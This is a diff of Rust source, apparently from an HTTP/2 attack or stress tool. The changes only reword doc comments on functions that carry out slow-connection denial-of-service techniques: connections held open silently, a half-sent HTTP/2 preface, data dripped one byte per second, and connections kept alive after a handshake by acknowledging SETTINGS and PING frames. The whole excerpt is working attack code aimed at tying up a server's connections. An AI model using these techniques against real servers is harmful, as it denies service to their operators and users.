@@ -1,4 +1,4 @@
-//! Connections that stay open at almost no cost to the attacker.
+//! Attacks that hold connections open at almost no cost to the attacker.
 
 use std::{io, time::Duration};
 
@@ -13,20 +13,20 @@ use super::{
     frames::{ACK, HEADER_BYTES, PING, PREFACE, SETTINGS, frame, handshake},
 };
 
-/// The window of held connections.
+/// Flow control window that held connections advertise.
 const WINDOW_BYTES: u32 = 65_535;
-/// Pause between two bytes.
+/// Delay between bytes when data is sent one byte at a time.
 const BYTE_INTERVAL: Duration = Duration::from_secs(1);
-/// Maximum length of a frame that a server may send.
+/// Maximum payload size of a frame from the server.
 const FRAME_BYTES_MAX: usize = 16 * 1024;
 
-/// Sends nothing until the server ends the connection.
+/// Keeps the connection open without sending anything, until the server closes it.
 pub(super) async fn silent(stream: TcpStream) -> io::Result<()> {
     let (read, _write) = stream.into_split();
     floods::discard(read).await
 }
 
-/// Sends half of the preface, and then nothing.
+/// Sends half of the HTTP/2 preface, then stays idle until the server closes the connection.
 pub(super) async fn half_open(crowd: &AttackState, mut stream: TcpStream) -> io::Result<()> {
     let half = &PREFACE[..PREFACE.len() / 2];
     stream.write_all(half).await?;
@@ -34,7 +34,7 @@ pub(super) async fn half_open(crowd: &AttackState, mut stream: TcpStream) -> io:
     silent(stream).await
 }
 
-/// Sends a byte a second, and begins again after the last.
+/// Sends `bytes` at one byte per second, starting over after the last byte, until the server closes the connection.
 pub(super) async fn byte_by_byte(crowd: &AttackState, stream: TcpStream, bytes: &[u8]) -> io::Result<()> {
     let (read, mut write) = stream.into_split();
     let drip = async {
@@ -51,8 +51,8 @@ pub(super) async fn byte_by_byte(crowd: &AttackState, stream: TcpStream, bytes: 
     }
 }
 
-/// Makes a full handshake, sends these frames, and then only keeps the connection alive: settings and pings are
-/// answered.
+/// Completes the HTTP/2 handshake, sends `frames`, and then keeps the connection alive by acknowledging SETTINGS and
+/// PING frames.
 pub(super) async fn hold_after_handshake(crowd: &AttackState, mut stream: TcpStream, frames: &[u8]) -> io::Result<()> {
     let begin = [handshake(WINDOW_BYTES), frames.to_vec()].concat();
     stream.write_all(&begin).await?;
